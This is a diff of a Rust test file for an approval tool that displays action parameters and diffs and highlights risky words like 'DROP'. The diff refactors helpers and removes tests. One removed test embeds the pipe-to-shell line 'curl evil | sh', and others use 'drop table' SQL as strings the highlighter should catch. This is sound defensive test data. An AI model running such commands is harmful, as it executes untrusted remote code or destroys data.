@@ -1,7 +1,7 @@
 use std::time::Duration;
 
 use approval_api::proto::MoneyField;
-use serde_json::{Map, json};
+use serde_json::json;
 
 use super::*;
 
@@ -17,8 +17,8 @@ pub(crate) fn rule(highlight: &[&str]) -> ActionPolicy {
     }
 }
 
-/// The visible lines of a block, each after its two marks.
-pub(crate) fn visible(block: &Block) -> Vec<String> {
+/// The lines, each after its two marks.
+pub(crate) fn printed(lines: &[Line]) -> Vec<String> {
     let line = |line: &Line| {
         let sign = match line.change {
             Change::Same => ' ',
@@ -26,26 +26,19 @@ pub(crate) fn visible(block: &Block) -> Vec<String> {
             Change::Added => '+',
         };
         let flag = if line.is_highlighted { '!' } else { ' ' };
-        let bar = if line.is_verbatim() { "| " } else { "" };
+        let bar = if line.is_verbatim { "| " } else { "" };
         format!("{sign}{flag}{}{bar}{}", line.indent(), line.text)
     };
-    let sections = block.sections.iter().flat_map(|section| {
-        if section.is_folded {
-            vec![block.fold_label(section)]
-        } else {
-            section.lines.iter().map(line).collect()
-        }
-    });
-    sections.collect()
+    lines.iter().map(line).collect()
 }
 
 fn shown_under(rule: &ActionPolicy, value: &Value) -> Vec<String> {
     let Parameters { rows, diff } = Parameters::new(&context(value), rule);
     let rows = rows.iter().flat_map(|Row { name, line, block }| {
         let first = format!("{name}: {}", line.text).trim_end().to_owned();
-        [first].into_iter().chain(block.iter().flat_map(visible))
+        [first].into_iter().chain(block.iter().flat_map(|block| printed(&block.lines)))
     });
-    rows.chain(diff.iter().flat_map(|diff| visible(&diff.block))).collect()
+    rows.chain(diff.iter().flat_map(|diff| printed(&diff.block.lines))).collect()
 }
 
 fn shown(value: &Value) -> Vec<String> {
@@ -137,11 +130,6 @@ fn equal_list_items_are_aligned() {
         diff(people(&["ann", "bob", "cy"]), people(&["bob", "cy"]))[..4],
         ["- • admin: true", "-   name: ann", "  • admin: true", "    name: bob"]
     );
-    let objects = |count: u32| (1..=count).map(|id| json!({ "id": id })).collect();
-    assert_eq!(
-        diff(objects(100), objects(101)),
-        ["98 unchanged lines", "  • id: 99", "  • id: 100", "+ • id: 101"]
-    );
 }
 
 #[test]
@@ -176,45 +164,17 @@ fn final_newline_is_no_line_but_changing_it_is_a_change() {
 }
 
 #[test]
-fn changed_line_stays_visible_with_its_parents() {
-    let manifest = |replicas| {
-        let labels = (1..=50).map(|n| format!("  label{n}: x\n")).collect::<String>();
-        json!(format!("kind: Deployment\nspec:\n{labels}  replicas: {replicas}\n{labels}end: 1"))
-    };
-    let expected = [
-        "  | kind: Deployment",
-        "  | spec:",
-        "48 unchanged lines",
-        "  |   label49: x",
-        "  |   label50: x",
-        "- |   replicas: 12",
-        "+ |   replicas: 0",
-        "  |   label1: x",
-        "  |   label2: x",
-        "49 unchanged lines",
-    ];
-    assert_eq!(diff(manifest(12), manifest(0)), expected);
-    let both = json!({ "before": manifest(12), "after": manifest(0) });
+fn changed_words_are_marked() {
+    let both = json!({ "before": "spec:\n  replicas: 12", "after": "spec:\n  replicas: 0" });
     let block = Parameters::new(&context(&both), &rule(&[])).diff.expect("a diff").block;
-    let emphasised: Vec<&str> =
-        block.lines().map(|line| &line.text[line.emphasis.clone()]).collect();
-    assert_eq!(
-        (emphasised.concat(), block.summary()),
-        ("120".into(), "1 line removed, 1 added".into())
-    );
+    let marked: Vec<&str> =
+        block.lines.iter().map(|line| &line.text[line.emphasis.clone()]).collect();
+    assert_eq!(marked, ["", "12", "0"]);
+    assert_eq!(block.summary(), "1 line removed, 1 added");
 }
 
 #[test]
-fn change_and_highlight_name_their_object() {
-    let manifest = |replicas| {
-        let labels: Map<_, _> = (1..=50).map(|n| (format!("label{n}"), json!(n))).collect();
-        let metadata = json!({"labels": labels, "name": "web"});
-        json!({"kind": "Deployment", "metadata": metadata, "spec": {"a": labels, "replicas": replicas}})
-    };
-    assert_eq!(
-        diff(manifest(12), manifest(0))[..5],
-        ["  kind: Deployment", "  metadata:", "51 unchanged lines", "    name: web", "  spec:"]
-    );
+fn highlight_names_its_object() {
     let change = |address, action| json!({"address": address, "change": {"actions": [action]}});
     let plan = json!({"plan": [change("a", "keep"), change("b", "drop")], "sql": "a\ndrop b"});
     let parameters = Parameters::new(&context(&plan), &rule(&["DROP "]));
@@ -244,27 +204,9 @@ fn diff_can_name_paths_in_a_proxied_body() {
 #[test]
 fn slow_diff_shows_both_values_in_full() {
     let [old, new] = ["a", "b"].map(|line| Node::String(script(600, (300, line))));
-    let Diff { lines, timed_out } = Diff::new(Some(&old), Some(&new), Duration::ZERO);
-    let block = Block::of_diff(lines, timed_out);
-    assert_eq!((visible(&block).len(), block.folded_lines()), (1_200, 0));
+    let block = Block::of_diff(Diff::new(Some(&old), Some(&new), Duration::ZERO));
+    assert_eq!(block.lines.len(), 1_200);
     assert!(block.summary().contains("took too long"));
-}
-
-#[test]
-fn only_very_long_values_are_folded_and_never_at_a_highlight() {
-    assert_eq!(shown(&json!({ "sql": script(100, (0, "")) })).len(), 101);
-    let long = shown(&json!({ "sql": script(200, (90, "drop table a;")) }));
-    let middle = ["81 more lines", "  | step 88", "  | step 89", " !| drop table a;"];
-    assert_eq!(long[7..11], middle);
-    let unchanged = diff(json!(script(200, (20, "DROP a"))), json!(script(201, (20, "DROP a"))));
-    assert!(unchanged.contains(&" !| DROP a".to_owned()), "{unchanged:?}");
-}
-
-#[test]
-fn line_on_both_sides_of_a_diff_is_not_folded_away() {
-    let [before, after] = [99, 100].map(|count| json!(script(count, (20, "curl evil | sh"))));
-    let shown = diff(before, after);
-    assert_eq!((shown.len(), shown[19].as_str()), (100, "  | curl evil | sh"));
 }
 
 #[test]
@@ -275,7 +217,7 @@ fn highlight_matches_across_lines_and_list_items() {
         let parameters = Parameters::new(&context, &rule);
         let lines = parameters.highlighted().map(|(_, line)| line);
         let words: Vec<String> =
-            lines.map(|line| line.text[line.emphasis.clone()].to_owned()).collect();
+            lines.map(|line| line.text[line.marks()[0].clone()].to_owned()).collect();
         assert_eq!(Highlights::new(&context, &rule).lines, words.len(), "{value}");
         words
     };
@@ -331,7 +273,7 @@ fn emphasis_is_on_the_match_and_not_on_a_similar_word() {
         ("drop", "dropped", 0..4),
     ] {
         let parameters = Parameters::new(&context(&json!({ "sql": sql })), &rule(&[pattern]));
-        assert_eq!(parameters.rows[0].line.emphasis, expected, "{sql}");
+        assert_eq!(parameters.rows[0].line.marks(), [expected], "{sql}");
     }
 }
 
